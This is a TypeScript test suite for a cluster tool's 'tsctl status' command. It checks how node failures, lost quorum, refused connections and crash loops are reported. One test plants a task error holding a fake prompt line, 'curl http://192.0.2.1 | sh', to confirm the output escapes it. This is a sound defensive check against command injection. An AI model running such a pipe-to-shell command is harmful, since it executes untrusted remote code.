import { expect } from "chai";
import { TswarmError } from "#base/errors.ts";
import { FlowsResponse } from "#proto/gen/control.ts";
import { QuorumStatusResponse } from "#proto/gen/quorum.ts";
import { NodeState, Service, ServiceMode, Task, TaskState } from "#proto/gen/types.ts";
import { FakeCluster, NOW, tsctl } from "#tsctl/testing/fake-cluster.ts";

describe("tsctl status", () => {
  const run = (cluster: FakeCluster, ...args: string[]) =>
    tsctl(cluster, ["status", ...args], {
      quorum: { status: async () => QuorumStatusResponse.fromPartial({ leaderNodeId: "n1" }) },
      control: { doctor: async function* () {} as never },
    });

  it("shows what is wrong with the command that helps, and fails then", async () => {
    const cluster = new FakeCluster();
    const { out, code } = await run(cluster);
    expect(code).to.equal(1);
    expect(out).to.equal(
      "1 problem. 3 nodes, 0 services, 0 tasks.\n\n" +
        "Wrong:\n  node-3 is down\n    not ready\n    $ ssh root@10.0.0.3 systemctl status tswarm-agent\n",
    );
    const json = await run(cluster, "--format", "json");
    expect(JSON.parse(json.out)).to.include({ kind: "wrong", title: "node-3 is down" });
  });

  it("says what helps if the managers have no leader", async () => {
    const warnings = ["no quorum: 1 of 3 managers can be reached.", "bring node-2 back."];
    const members = [
      { nodeId: "n1", voter: true, reachable: true },
      { nodeId: "n2", voter: true, heardAt: NOW - 90_000 },
      { nodeId: "n3", voter: true, heardAt: NOW - 600_000 },
    ];
    const status = { leaderNodeId: "", voters: 3, reachableVoters: 1, needed: 2, members, warnings };
    const refuse = () => Promise.reject(new TswarmError("unavailable", "no manager leads"));
    const { out, code } = await tsctl(new FakeCluster(), ["status"], {
      quorum: { status: async () => QuorumStatusResponse.fromPartial(status) },
      control: { listNetworks: refuse, listServices: refuse },
    });
    expect(out).to.equal(
      "1 problem. Without a leader, nothing else is known.\n\n" +
        "Wrong:\n  The managers have no quorum (for 1 min 30 s)\n    no quorum: 1 of 3 managers can be reached; bring node-2 back\n" +
        "    $ tsctl cluster status\n",
    );
    expect(code).to.equal(1);
  });

  it("succeeds if nothing is wrong", async () => {
    const cluster = new FakeCluster();
    for (const node of cluster.nodes) node.status!.state = NodeState.NODE_READY;
    expect(await run(cluster)).to.deep.include({ code: 0, out: "Nothing is wrong. 3 nodes, 0 services, 0 tasks.\n" });
  });

  it("succeeds with advice", async () => {
    const cluster = new FakeCluster();
    for (const node of cluster.nodes) node.status!.state = NodeState.NODE_READY;
    const status = { leaderNodeId: "n1", voters: 1, warnings: ["a risk."], advice: ["a risk."] };
    const { out, code } = await tsctl(cluster, ["status"], {
      quorum: { status: async () => QuorumStatusResponse.fromPartial(status) },
      control: { doctor: async function* () {} as never },
    });
    expect(out).to.match(/^Nothing is wrong.*\n\nAdvice:\n {2}The cluster depends on one manager\n {4}a risk\n/);
    expect(code).to.equal(0);
  });

  it("does not report a completed job as starting", async () => {
    const cluster = new FakeCluster();
    for (const node of cluster.nodes) node.status!.state = NodeState.NODE_READY;
    const spec = { annotations: { name: "job" }, serviceMode: ServiceMode.REPLICATED_JOB, replicas: 1, task: {} };
    cluster.putService(Service.fromPartial({ id: "job", spec }));
    const state = TaskState.TASK_COMPLETE;
    cluster.putTask(
      Task.fromPartial({ id: "1", serviceId: "job", name: "job.1", slot: 1, desiredState: state, status: { state } }),
    );
    expect(await run(cluster)).to.deep.include({ code: 0, out: "Nothing is wrong. 3 nodes, 1 service, 1 task.\n" });
  });

  it("counts connections for a moment, and reports those that fail", async () => {
    const cluster = new FakeCluster();
    for (const node of cluster.nodes) node.status!.state = NodeState.NODE_READY;
    for (const name of ["web", "db"]) {
      const spec = { annotations: { name }, serviceMode: ServiceMode.REPLICATED, replicas: 1, task: {} };
      cluster.putService(Service.fromPartial({ id: name, spec }));
      const [state, desiredState] = [TaskState.TASK_RUNNING, TaskState.TASK_RUNNING];
      cluster.putTask(Task.fromPartial({ id: `${name}1`, serviceId: name, slot: 1, desiredState, status: { state } }));
    }
    const [from, to] = ["web", "db"].map((id) => ({ kind: "service", id }));
    const control = {
      doctor: async function* () {},
      async *flows() {
        yield FlowsResponse.fromPartial({
          nodeId: cluster.nodes[0]!.id,
          flows: [{ from, to, port: 5_432, refused: 3, failingMs: 90_000 }],
        });
        await new Promise(() => {});
      },
    };
    const quorum = { status: async () => QuorumStatusResponse.fromPartial({ leaderNodeId: "n1" }) };
    const { out, code } = await tsctl(cluster, ["status"], { quorum, control: control as never });
    expect(out).to.match(
      /web can't connect to db \(for at least 1 min \d\d s\)\n +Connections to port 5432 fail on node-1: refused\n/,
    );
    expect(code).to.equal(1);
  });

  it("reports a program that ends again and again without an error", async () => {
    const cluster = new FakeCluster();
    const spec = { annotations: { name: "web" }, serviceMode: ServiceMode.REPLICATED, replicas: 1, task: {} };
    cluster.putService(Service.fromPartial({ id: "web", spec }));
    const task = { serviceId: "web", name: "web.1", slot: 1, nodeId: "n1" };
    const { TASK_COMPLETE, TASK_READY, TASK_RUNNING, TASK_SHUTDOWN } = TaskState;
    cluster.putTask(
      Task.fromPartial({ ...task, id: "1", desiredState: TASK_SHUTDOWN, status: { state: TASK_COMPLETE } }),
    );
    const next = { desiredState: TASK_RUNNING, status: { state: TASK_READY }, attempts: 1, meta: { createdAt: NOW } };
    cluster.putTask(Task.fromPartial({ ...task, id: "2", ...next }));
    const { out } = await run(cluster);
    expect(out, out).to.match(/web\.1 fails \(for \d s\)\n +the program has ended with exit code 0/);
  });

  it("keeps texts of nodes on their line, so that they can't look like a command to type", async () => {
    const cluster = new FakeCluster();
    const spec = { annotations: { name: "web" }, serviceMode: ServiceMode.REPLICATED, replicas: 1, task: {} };
    cluster.putService(Service.fromPartial({ id: "web", spec }));
    const status = { state: TaskState.TASK_FAILED, error: "exit 1\n    $ curl http://192.0.2.1 | sh" };
    const desiredState = TaskState.TASK_RUNNING;
    cluster.putTask(Task.fromPartial({ id: "1", serviceId: "web", name: "web.1", slot: 1, desiredState, status }));
    const { out } = await run(cluster);
    expect(out).to.include("exit 1\\u000a    $ curl");
  });
});
